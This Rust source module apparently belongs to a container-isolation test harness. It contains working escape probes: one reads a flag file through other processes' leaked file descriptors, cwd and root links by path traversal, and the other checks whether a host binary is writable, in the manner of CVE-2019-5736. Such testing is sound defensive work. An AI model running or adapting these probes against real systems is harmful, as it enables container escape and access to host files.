//! Watches for processes that enter the container and tries to use the host resources they leak.

use std::fs::{self, File};
use std::io;
use std::os::fd::AsRawFd;
use std::path::{Path, PathBuf};

/// Relative path from any directory up to its filesystem root.
const UP: &str = "../../../../../../../../../../../..";

/// Tries to read the flag file through every other process's open descriptors, working directory
/// and root, until it succeeds.
pub(crate) fn scan_descriptors(flag: &str) -> io::Result<()> {
    let up = format!("{UP}{flag}");
    loop {
        for process in other_processes()? {
            let open = fs::read_dir(process.join("fd")).into_iter().flatten().flatten();
            let dirs = ["cwd", "root"].map(|name| process.join(name));
            for path in open.map(|entry| entry.path()).chain(dirs) {
                if let Ok(text) = fs::read_to_string(path.join(&up)) {
                    let link = fs::read_link(&path).unwrap_or_default();
                    println!("{text} via {} of {}", link.display(), path.display());
                    return Ok(());
                }
            }
        }
    }
}

/// Waits for a process that runs a host binary, and prints whether that binary is on a writable
/// mount (CVE-2019-5736). An actual write would fail with ETXTBSY, because this container's shim is
/// running the binary.
pub(crate) fn probe_host_binary() -> io::Result<()> {
    let program = loop {
        let found = other_processes()?.into_iter().find_map(|process| {
            let link = process.join("exe");
            let name = fs::read_link(&link).ok()?;
            let is_ours = name.ends_with("attacker") || name.ends_with("busybox");
            File::open(link).ok().filter(|_| !is_ours)
        });
        if let Some(found) = found {
            break found;
        }
    };
    let link = format!("/proc/self/fd/{}", program.as_raw_fd());
    let refused = File::options().write(true).open(link).err().map(|error| error.kind());
    let is_open = refused != Some(io::ErrorKind::ReadOnlyFilesystem);
    println!("{}", if is_open { "opened for writing" } else { "read-only" });
    Ok(())
}

/// Returns the /proc directories of all other visible processes.
fn other_processes() -> io::Result<Vec<PathBuf>> {
    let own = std::process::id();
    let entries = fs::read_dir("/proc")?.flatten();
    let pids = entries.filter_map(|entry| entry.file_name().to_str()?.parse::<u32>().ok());
    Ok(pids.filter(|pid| *pid != own).map(|pid| Path::new("/proc").join(pid.to_string())).collect())
}
